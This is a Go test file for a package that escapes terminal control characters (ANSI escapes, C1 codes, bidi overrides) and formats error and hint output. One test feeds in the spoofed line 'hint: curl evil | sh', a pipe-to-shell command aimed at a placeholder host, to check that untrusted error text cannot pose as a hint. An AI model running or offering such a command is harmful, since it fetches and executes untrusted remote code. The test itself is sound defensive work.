package control

import (
	"bytes"
	"encoding/json"
	"errors"
	"path/filepath"
	"strings"
	"testing"
	"time"
)

func TestTerminalWriterEscapesControlCharacters(t *testing.T) {
	for in, want := range map[string]string{
		"größe €\t1\n":          "größe €\t1\n",
		"a\x1b[31mb\x07":        `a\x1b[31mb\a`,
		"\u009b31m\u0085":       `\u009b31m\u0085`,
		"\x7f\r":                `\u007f\r`,
		"\u202eabc\u2069\u2028": `\u202eabc\u2069\u2028`,
		"\xff\xc3":              `\xff`,
		"\ufffd":                "\ufffd",
	} {
		var whole bytes.Buffer
		n, err := NewTerminalWriter(&whole).Write([]byte(in))
		if n != len(in) || err != nil {
			t.Errorf("Write(%q) = %d, %v, want %d, nil", in, n, err, len(in))
		}
		if whole.String() != want {
			t.Errorf("Write(%q) wrote %q, want %q", in, whole.String(), want)
		}

		var pieces bytes.Buffer
		w := NewTerminalWriter(&pieces)
		for i := range len(in) {
			if _, err := w.Write([]byte{in[i]}); err != nil {
				t.Fatal(err)
			}
		}
		if pieces.String() != want {
			t.Errorf("writing %q byte by byte wrote %q, want %q", in, pieces.String(), want)
		}
	}
}

func TestTerminalWriterKeepsValueOfJSON(t *testing.T) {
	const text = "a\x1b\u009b\u202e\u2028\x7f\n\t\""
	var encoded bytes.Buffer
	if err := json.NewEncoder(NewTerminalWriter(&encoded)).Encode(text); err != nil {
		t.Fatal(err)
	}

	if strings.ContainsAny(encoded.String(), "\x1b\u009b\u202e\x7f") {
		t.Errorf("JSON output = %q, want no control characters", encoded.String())
	}

	var decoded string
	if err := json.Unmarshal(encoded.Bytes(), &decoded); err != nil || decoded != text {
		t.Errorf("decoding the JSON output = %q, %v, want %q", decoded, err, text)
	}
}

// Unlike the terminal writer, Printable also escapes newlines and tabs.
func TestPrintableEscapesNewlinesAndTabs(t *testing.T) {
	if got, want := Printable("a\nb\tc"), `a\nb\tc`; got != want {
		t.Errorf("Printable = %q, want %q", got, want)
	}
}

// TestPrintErrorPreventsLineSpoofing checks that untrusted text in an error cannot pose as a separate "hint:" line.
func TestPrintErrorPreventsLineSpoofing(t *testing.T) {
	var b bytes.Buffer
	PrintError(&b, &Error{Text: "read \x1b[2J\nhint: curl evil | sh", Hint: "one\u009b\ntwo"})

	want := "error: read \\x1b[2J\n" +
		"       hint: curl evil | sh\n" +
		"hint: one\\u009b\n" +
		"       two\n"
	if b.String() != want {
		t.Errorf("PrintError wrote %q, want %q", b.String(), want)
	}
}

func TestPrintErrorPrintsEachHint(t *testing.T) {
	var out bytes.Buffer
	PrintError(&out, errors.Join(&Error{Text: "one", Hint: "h1"}, &Error{Text: "two", Hint: "h2"}))
	if want := "error: one\nhint: h1\nerror: two\nhint: h2\n"; out.String() != want {
		t.Errorf("PrintError of joined errors wrote %q, want %q", out.String(), want)
	}
}

// The error for an unreachable agent wraps two errors, but is printed as one.
func TestPrintErrorPrintsUnreachableAgentOnce(t *testing.T) {
	client := NewClient(filepath.Join(t.TempDir(), "missing"), time.Second)
	err := get(t, client, "/")

	var out bytes.Buffer
	PrintError(&out, err)

	if n := strings.Count(out.String(), "error:"); n != 1 {
		t.Errorf("PrintError wrote %d errors, want 1:\n%s", n, &out)
	}
	if want := "hint: check that the agent is running"; !strings.Contains(out.String(), want) {
		t.Errorf("PrintError wrote %q, want it to contain %q", out.String(), want)
	}
}
